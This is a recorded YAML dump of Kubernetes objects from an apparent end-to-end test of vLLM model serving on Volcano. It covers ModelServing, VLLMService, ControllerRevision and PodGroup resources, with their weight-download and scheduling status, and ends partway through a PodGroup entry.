# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:23Z"
  generation: 2
  name: filling
  namespace: e2e-fzzld
  uid: 8c858dcd-70bb-45ef-8128-a90a8cc00017
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
  weights:
    hostPath: /mnt/models
    model: org/next
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:29Z"
    message: the rollout is waiting for the weights; 0 of 1 ServingGroups are at revision
      filling-5679bf6c7f
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:28Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:29Z"
    message: the model's node does not have the files yet; Job "filling-weights-385da257fac7"
      downloads org/next to node "node-2"
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:28Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 2
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:29Z"
    message: the model's node does not have the files yet; Job "filling-weights-385da257fac7"
      downloads org/next to node "node-2"
    observedGeneration: 2
    reason: Downloading
    status: "False"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:43:29Z"
    message: the model's node does not have the files yet; Job "filling-weights-385da257fac7"
      downloads org/next to node "node-2"
    observedGeneration: 2
    reason: WeightsPending
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: filling-5f5b94bc8c
  fallbackRevision: filling-5f5b94bc8c
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=filling,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: filling-5f5b94bc8c
  observedGeneration: 2
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 0
  servingReplicas: 1
  updateRevision: filling-5679bf6c7f
  updatedReplicas: 0
  weights:
  - bytes: 9
    claimName: ""
    engineFormat: Auto
    hostPath: /mnt/models
    lastJobTime: "2027-01-10T03:43:36Z"
    model: org/next
    pendingCommit: "2222222222222222222222222222222222222222"
    revision: main
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    hostPath: /mnt/models
    model: org/first
    nodes:
    - node-2
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:13Z"
  generation: 1
  name: in-pod
  namespace: e2e-fzzld
  uid: 67d2f6e1-b813-4cff-90e6-e696087a966c
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    model: org/in-pod
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:14Z"
    message: no ServingGroup is waiting for revision in-pod-7bc6c984c9
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:15Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:14Z"
    message: org/in-pod is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:43:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: in-pod-7bc6c984c9
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=in-pod,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: in-pod-7bc6c984c9
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: in-pod-7bc6c984c9
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:43:14Z"
    model: org/in-pod
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:16Z"
  generation: 1
  name: on-node
  namespace: e2e-fzzld
  uid: ff2c107b-a65e-4d24-ba2a-6b8be10b3b09
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    hostPath: /mnt/models
    model: org/on-node
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:17Z"
    message: no ServingGroup is waiting for revision on-node-85df6f8fb8
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:22Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:22Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:21Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:19Z"
    message: org/on-node is downloaded to /mnt/models on each node, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:43:22Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: on-node-85df6f8fb8
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=on-node,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: on-node-85df6f8fb8
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: on-node-85df6f8fb8
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    hostPath: /mnt/models
    lastJobTime: "2027-01-10T03:43:18Z"
    model: org/on-node
    nodes:
    - node-2
    - node-3
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:39Z"
  generation: 1
  name: ranks
  namespace: e2e-fzzld
  uid: 2d73e590-8024-4f71-a090-461d6509af0a
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - org/experts
            - --data-parallel-size=4
            - --data-parallel-multi-port-external-lb
            - --enable-expert-parallel
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                nvidia.com/gpu: "2"
      name: server
      replicas: 1
      workerReplicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: no ServingGroup is waiting for revision ranks-7f874cd74d
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: ranks-7f874cd74d
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=ranks,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: ranks-7f874cd74d
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: ranks-7f874cd74d
  updatedReplicas: 1
---
apiVersion: aiinfra.example.com/v1alpha1
kind: VLLMService
metadata:
  creationTimestamp: "2027-01-10T03:43:36Z"
  generation: 1
  name: service
  namespace: e2e-fzzld
  uid: 77760ebe-7f1f-443a-a691-7e60a89a7f5c
spec:
  engineArgs:
    dtype: auto
    maxModelLen: 4096
    maxNumSeqs: 8
  image: vllm/vllm-openai:v0.36.0
  modelName: qwen
  modelPath: org/service
  port: 8000
  replicas: 1
  resources: {}
  weights: {}
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:38Z"
    message: org/service is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:43:39Z"
    message: 'Deployment "service": 1 of 1 replicas are updated and available'
    observedGeneration: 1
    reason: RolledOut
    status: "True"
    type: DeploymentReady
  - lastTransitionTime: "2027-01-10T03:43:39Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: ReplicasReady
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:39Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: Ready
    status: "True"
    type: Ready
  deploymentName: service
  labelSelector: gangway.dev/vllmservice=service
  message: 1 of 1 replicas are Ready
  observedGeneration: 1
  phase: Running
  podDefaults:
    version: 9
  readyReplicas: 1
  replicas: 1
  serviceName: service
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:43:37Z"
    model: org/service
    revision: main
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --served-model-name=org/next
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
    weightsModel: org/next
  weights:
    hostPath: /mnt/models
    model: org/next
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/rollout: '{"":{"currentRevision":"filling-5f5b94bc8c","lastServedRevision":"filling-5f5b94bc8c"}}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"weights":{"model":"org/next","hostPath":"/mnt/models"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: f4c5c0527ed9c61272c683c399f0f731
  creationTimestamp: "2027-01-10T03:43:29Z"
  labels:
    modelserving.volcano.sh/name: filling
    modelserving.volcano.sh/revision: 5679bf6c7f
  name: filling-5679bf6c7f
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: filling
    uid: 8c858dcd-70bb-45ef-8128-a90a8cc00017
  uid: 080f9d91-1b18-4fda-8525-bec90fffbf61
revision: 2
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --served-model-name=org/first
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
    weightsModel: org/first
  weights:
    hostPath: /mnt/models
    model: org/first
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"weights":{"model":"org/first","hostPath":"/mnt/models"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 91f3bdb7555a70faed1a768721c9e480
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
    gangway.dev/weights-without-subpath: "true"
  creationTimestamp: "2027-01-10T03:43:24Z"
  labels:
    modelserving.volcano.sh/name: filling
    modelserving.volcano.sh/revision: 5f5b94bc8c
  name: filling-5f5b94bc8c
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: filling
    uid: 8c858dcd-70bb-45ef-8128-a90a8cc00017
  uid: 0dc0692d-a54a-4455-9061-59e0c9c7a0b2
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/in-pod
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/in-pod
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: org/in-pod
  weights:
    model: org/in-pod
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"org/in-pod"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: bb167f16c044fc5fda33e44df4d01ece
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:43:14Z"
  labels:
    modelserving.volcano.sh/name: in-pod
    modelserving.volcano.sh/revision: 7bc6c984c9
  name: in-pod-7bc6c984c9
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: in-pod
    uid: 67d2f6e1-b813-4cff-90e6-e696087a966c
  uid: 52919ab5-2736-45f1-aa1c-319a113afa05
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/on-node
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/on-node
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: org/on-node
  weights:
    hostPath: /mnt/models
    model: org/on-node
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"org/on-node","hostPath":"/mnt/models"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 604c848c85694f11d8e448ddec8ca24a
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
    gangway.dev/weights-without-subpath: "true"
  creationTimestamp: "2027-01-10T03:43:17Z"
  labels:
    modelserving.volcano.sh/name: on-node
    modelserving.volcano.sh/revision: 85df6f8fb8
  name: on-node-85df6f8fb8
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: on-node
    uid: ff2c107b-a65e-4d24-ba2a-6b8be10b3b09
  uid: 7bb6bccd-8bc2-4bb8-af33-7224b2e4b3ef
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - org/experts
          - --data-parallel-size=4
          - --data-parallel-multi-port-external-lb
          - --enable-expert-parallel
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --data-parallel-size-local=2
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          env:
          - name: VLLM_ENGINE_READY_TIMEOUT_S
            value: "3600"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          - containerPort: 8001
          readinessProbe:
            httpGet:
              path: /health
              port: 9256
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "2"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 9256
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - org/experts
          - --data-parallel-size=4
          - --data-parallel-multi-port-external-lb
          - --enable-expert-parallel
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --data-parallel-size-local=2
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          env:
          - name: VLLM_ENGINE_READY_TIMEOUT_S
            value: "3600"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          - containerPort: 8001
          readinessProbe:
            httpGet:
              path: /health
              port: 9256
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "2"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 9256
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - org/experts
            - --data-parallel-size=4
            - --data-parallel-multi-port-external-lb
            - --enable-expert-parallel
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                nvidia.com/gpu: "2"
      name: server
      workerReplicas: 1
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 8a6607d6cdf00956a519b6698fa8cee4
  creationTimestamp: "2027-01-10T03:43:40Z"
  labels:
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/revision: 7f874cd74d
  name: ranks-7f874cd74d
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 2d73e590-8024-4f71-a090-461d6509af0a
  uid: 74158c70-4769-44c4-9399-d9ab507a70b9
revision: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: filling
  creationTimestamp: "2027-01-10T03:43:26Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: filling-0
    modelserving.volcano.sh/group-name: filling-0
    modelserving.volcano.sh/name: filling
    modelserving.volcano.sh/revision: 5f5b94bc8c
  name: filling-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: filling
    uid: 8c858dcd-70bb-45ef-8128-a90a8cc00017
  uid: d391054b-fabc-46b5-8312-6101248e55eb
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: filling
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:28Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 9ecb2a4f-1bbd-406c-9961-642a01ad20cf
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: in-pod
  creationTimestamp: "2027-01-10T03:43:15Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: in-pod-0
    modelserving.volcano.sh/group-name: in-pod-0
    modelserving.volcano.sh/name: in-pod
    modelserving.volcano.sh/revision: 7bc6c984c9
  name: in-pod-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: in-pod
    uid: 67d2f6e1-b813-4cff-90e6-e696087a966c
  uid: ab4d8f3c-96b3-4d37-bbee-9e65b8c06b88
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: in-pod
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:16Z"
